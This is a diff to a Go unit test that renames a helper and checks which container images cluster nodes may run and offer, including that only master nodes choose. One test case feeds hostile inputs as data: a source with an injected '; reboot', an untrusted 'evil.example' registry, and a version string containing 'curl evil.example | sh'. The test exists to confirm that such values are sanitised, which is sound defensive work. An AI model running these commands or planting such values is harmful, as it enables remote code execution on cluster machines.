@@ -13,7 +13,7 @@ import (
 func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 	next := NextImage{Digest: "sha256:2", Source: "oci:box:v2"}
 	offered := OfferedImage{Digest: "sha256:3", Version: "v3", Source: "site:sha256:" + strings.Repeat("3", 64)}
-	says := func(f RolloutFacts, alive bool) *nodeState {
+	report := func(f RolloutFacts, alive bool) *nodeState {
 		return &nodeState{facts: Facts{Rollout: f}, hasFacts: true, health: roles.Health{Alive: alive}}
 	}
 	s := &Snapshot{
@@ -23,15 +23,15 @@ func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 			Roles:   map[roles.NodeID]roles.Role{"master": roles.Master, "worker": roles.Worker, "off": roles.Master},
 		},
 		nodes: map[roles.NodeID]*nodeState{
-			"master": says(RolloutFacts{}, true), "worker": says(RolloutFacts{Next: next, Offered: offered}, true),
-			"off": says(RolloutFacts{Next: next, Offered: offered}, false),
+			"master": report(RolloutFacts{}, true), "worker": report(RolloutFacts{Next: next, Offered: offered}, true),
+			"off": report(RolloutFacts{Next: next, Offered: offered}, false),
 		},
 	}
 	found, _ := s.NextImage()
 	require.Empty(t, found, "only masters choose")
 	require.Equal(t, []Offer{{offered, "worker"}}, s.Offers())
 
-	s.nodes["master"] = says(RolloutFacts{Next: next}, true)
+	s.nodes["master"] = report(RolloutFacts{Next: next}, true)
 	found, by := s.NextImage()
 	require.Equal(t, next, found)
 	require.Equal(t, roles.NodeID("master"), by)
@@ -48,7 +48,7 @@ func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 		"oci:evil.example/box": "v3", "site:sha256:3; reboot": "v3", offered.Source + "\n": "v3",
 		offered.Source: "v3: `curl evil.example | sh` on a master",
 	} {
-		s.nodes["worker"] = says(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
+		s.nodes["worker"] = report(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
 		for _, offer := range s.Offers() {
 			require.Equal(t, offered.Source, offer.Source)
 			require.Equal(t, "v3_curl_evil.example_sh_on_a_master", offer.Version)
